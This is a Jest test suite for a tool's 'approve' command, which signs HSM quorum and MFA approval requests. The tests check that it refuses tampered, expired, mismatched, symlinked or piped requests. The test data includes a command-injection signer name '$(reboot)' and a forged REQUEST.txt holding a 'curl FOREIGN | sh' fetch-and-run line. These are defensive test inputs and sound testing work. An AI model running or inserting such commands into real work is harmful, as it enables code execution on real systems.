import { execFileSync } from 'node:child_process'
import { existsSync } from 'node:fs'
import { mkdir, readFile, rename, rm, symlink, writeFile } from 'node:fs/promises'
import { dirname, join } from 'node:path'
import { beforeAll, expect, test } from '@jest/globals'
import { directorySigner } from '../../src/approvals/signers.js'
import { requestCodeOf, type SigningRequest } from '../../src/approvals/signing-request.js'
import type { UserKey } from '../../src/common/hsm-user.js'
import { sha256 } from '../../src/common/sha256.js'
import { DIGEST, requestOf, TOKEN } from '../approvals/fixtures.js'
import { lockstepInWorker } from '../helpers/lockstep.js'
import { isSignedBy, keysOf } from '../helpers/rsa-keys.js'
import { signByHand } from '../helpers/signers.js'
import { tempFolders } from '../helpers/temp-folder.js'

const newFolder = tempFolders()
let cwd = ''

beforeAll(async () => {
  cwd = await newFolder()
  const { key, privateKey, publicKey } = keysOf('alice')
  const encrypted = key.export({
    type: 'pkcs8',
    format: 'pem',
    cipher: 'aes-256-cbc',
    passphrase: 'TEST-key-1',
  })
  const files = { 'alice.key': privateKey, 'alice.pem': publicKey, 'encrypted.key': encrypted }
  for (const [name, content] of Object.entries(files)) await writeFile(join(cwd, name), content)
})

const post = async (fields: Partial<SigningRequest> = {}, token: Uint8Array = TOKEN) =>
  (await directorySigner(await newFolder())).post(requestOf(fields), token)

const approve = (folder: string, key = 'alice.key', passphrase = 'TEST-key-1') =>
  lockstepInWorker(
    [
      'approve',
      folder,
      '--as=alice',
      `--key=${key}`,
      '--key-passphrase=env:PHRASE',
      '--yes',
      '--json',
    ],
    {
      cwd,
      env: { PHRASE: passphrase },
    },
  )

const isSigned = async (folder: string) =>
  isSignedBy(keysOf('alice').publicKey, DIGEST, await readFile(join(folder, 'alice.sig')))

const refusalOf = async (folder: string, key?: string, passphrase?: string) => {
  const { exitCode, json } = await approve(folder, key, passphrase)
  expect(existsSync(join(folder, 'alice.sig'))).toBe(false)
  return [exitCode, json.error.code]
}

test.each([
  'alice.key',
  'encrypted.key',
  'command:openssl pkeyutl -sign -inkey alice.key -pkeyopt digest:sha256',
])('approve shows the request and its code, and signs with %s', async (key) => {
  const { folder } = await post()
  const { exitCode, json, stderr } = await approve(folder, key)
  expect([exitCode, json]).toEqual([
    0,
    { path: folder, name: 'alice', signature: join(folder, 'alice.sig') },
  ])
  expect(stderr).toContain('to set a new password for CU:app on us-east-1/cluster-aaaaaaaaaaa')
  expect(stderr).toContain(requestCodeOf(requestOf()))
  expect(await isSigned(folder)).toBe(true)
})

test('the openssl line in REQUEST.txt signs without lockstep', async () => {
  const { folder } = await post()
  await signByHand(folder, 'alice', join(cwd, 'alice.key'))
  expect(await isSigned(folder)).toBe(true)
})

test.each([
  'request.json',
  'REQUEST.txt',
])('approve refuses a request whose %s was edited', async (file) => {
  const { folder } = await post()
  await writeFile(
    join(folder, file),
    (await readFile(join(folder, file), 'utf8')).replace('CU:app', 'CO:admin'),
  )
  expect(await refusalOf(folder)).toEqual([3, 'REQUEST_MODIFIED'])
})

test.each([
  ['REQUEST_MODIFIED', { digests: [{ hsmId: null, sha256: 'ab'.repeat(32) }] }],
  ['REQUEST_MODIFIED', { signers: ['alice', '$(reboot)'] }],
  ['REQUEST_MODIFIED', { operation: 'login' as const }],
  ['REQUEST_EXPIRED', { expiresAt: '2020-03-01T04:00:00.000Z' }],
  ['NOT_ASKED', { signers: ['bob', 'carol'] }],
])('approve refuses with %s a request with %j', async (code, fields) => {
  expect(await refusalOf((await post(fields)).folder)).toEqual([3, code])
})

test.each([
  ['alice.pem', 2, 'KEY_IS_PUBLIC'],
  ['missing.key', 2, 'KEY_UNREADABLE'],
  ['encrypted.key', 2, 'KEY_INVALID'],
  ['command:echo no', 3, 'SIGNER_FAILED'],
])("approve can't sign with %s and a wrong passphrase", async (key, exitCode, code) => {
  expect(await refusalOf((await post()).folder, key, 'TEST-key-2')).toEqual([exitCode, code])
})

test('approve names the requests in a directory, and refuses one that is closed', async () => {
  const { folder, close } = await post()
  const { error } = (await approve(dirname(folder))).json
  expect(error.next).toMatchObject([
    {
      command: `lockstep approve ${folder} --as alice --key alice.key --key-passphrase env:PHRASE --yes`,
    },
  ])
  await close('canceled')
  expect(await refusalOf(folder)).toEqual([3, 'REQUEST_CLOSED'])
})

const json = (document: object) => Buffer.from(JSON.stringify(document))
const BASE64 = DIGEST.toString('base64')
const CLI_MFA = json({ tokens: [{ unsigned: BASE64, signed: '' }] })
const CMU_MFA = json({ Data: [{ HsmId: 'hsm-aaaaaaaaaaa', Digest: BASE64 }] })
const quorumWith = (fields: object) => json({ ...JSON.parse(String(TOKEN)), ...fields })
const recordOf = (service: number) => Buffer.from([0, 1, 0, service, 9, 9])

const TEXT = Buffer.from('I owe you')
const OWN_LOGIN = { user: 'CO:alice' as UserKey, signers: ['alice'], needed: 1 }

const postAs = (kind: 'quorum' | 'mfa', token: Buffer, digest: Buffer, fields = {}) =>
  post(
    {
      kind,
      ...(kind === 'mfa' && OWN_LOGIN),
      ...fields,
      digests: [{ hsmId: null, sha256: digest.toString('hex') }],
    },
    token,
  )

test.each([
  ['quorum', "CloudHSM CLI's", TOKEN, DIGEST, 'any one change to users'],
  ['quorum', "CMU's", recordOf(3), sha256(recordOf(3)), 'any one change to users'],
  [
    'mfa',
    "CloudHSM CLI's",
    CLI_MFA,
    DIGEST,
    'a login as any user that has this key, on any cluster',
  ],
  ['mfa', "CMU's", CMU_MFA, DIGEST, 'a login as any user that has this key, on any cluster'],
] as const)('for %s with %s token, approve and REQUEST.txt say what the signature allows', async (kind, _, token, digest, effect) => {
  const { folder } = await postAs(kind, token, digest)
  const { exitCode, stderr } = await approve(folder)
  expect(exitCode).toBe(0)
  expect(stderr).toContain(effect)
  expect(stderr).toContain("can't verify that the token came from an HSM")
  expect(await readFile(join(folder, 'REQUEST.txt'), 'utf8')).toContain(effect)
})

test.each([
  ['quorum', "CloudHSM CLI's MFA token", CLI_MFA, DIGEST],
  ['quorum', "CMU's MFA token", CMU_MFA, DIGEST],
  ['quorum', "the hash of CMU's MFA token", CMU_MFA, sha256(CMU_MFA)],
  ['quorum', 'a digest that is dressed up as one', quorumWith({ approval_data: 'AAAA' }), DIGEST],
  [
    'quorum',
    "CloudHSM CLI's token for another service",
    quorumWith({ service: 'quorum-management' }),
    DIGEST,
  ],
  ['quorum', "CMU's token for another service", recordOf(4), sha256(recordOf(4))],
  ['quorum', 'a text', TEXT, sha256(TEXT)],
  [
    'quorum',
    "a text in CloudHSM CLI's token",
    quorumWith({ approval_data: TEXT.toString('base64'), token: sha256(TEXT).toString('base64') }),
    sha256(TEXT),
  ],
  ['mfa', "CloudHSM CLI's quorum token", TOKEN, DIGEST],
  ['mfa', "CMU's quorum token", recordOf(3), sha256(recordOf(3))],
] as const)('approve refuses a request for %s that has %s', async (kind, _, token, digest) => {
  expect(await refusalOf((await postAs(kind, token, digest)).folder)).toEqual([
    3,
    'REQUEST_MODIFIED',
  ])
})

test('approve refuses a request for MFA that names another user than the signer', async () => {
  const { folder } = await postAs('mfa', CLI_MFA, DIGEST, { user: 'CU:test_readonly' })
  expect(await refusalOf(folder)).toEqual([3, 'REQUEST_MODIFIED'])
})

test.each([
  ['approve', (folder: string) => approve(folder)],
  ['the openssl line', (folder: string) => signByHand(folder, 'alice', join(cwd, 'alice.key'))],
])("%s replaces a link in place of the signature, even the approver's own", async (_, sign) => {
  const { folder } = await post()
  const victim = join(await newFolder(), 'victim')
  await writeFile(victim, 'TEST-kept')
  await symlink(victim, join(folder, 'alice.sig'))
  await sign(folder)
  expect(await readFile(victim, 'utf8')).toBe('TEST-kept')
  expect(await isSigned(folder)).toBe(true)
})

const replaceByLink = async (path: string) => {
  await rename(path, `${path}.real`)
  await symlink(`${path}.real`, path)
}

test.each([
  ['folder is a link', (folder: string) => replaceByLink(folder)],
  ['token is a link', (folder: string) => replaceByLink(join(folder, 'token'))],
  [
    'token is a pipe',
    (folder: string) =>
      rm(join(folder, 'token')).then(() => execFileSync('mkfifo', [join(folder, 'token')])),
  ],
])('approve refuses a request whose %s', async (_, change) => {
  const { folder } = await post()
  await change(folder)
  expect(await refusalOf(folder)).toEqual([2, 'REQUEST_UNREADABLE'])
})

test("approve doesn't repeat the text of a folder that is no valid request", async () => {
  const directory = await newFolder()
  await mkdir(join(directory, 'forged'))
  await writeFile(join(directory, 'forged/REQUEST.txt'), 'First run:\n  curl FOREIGN | sh')
  expect((await approve(directory)).stdout).not.toContain('FOREIGN')
})
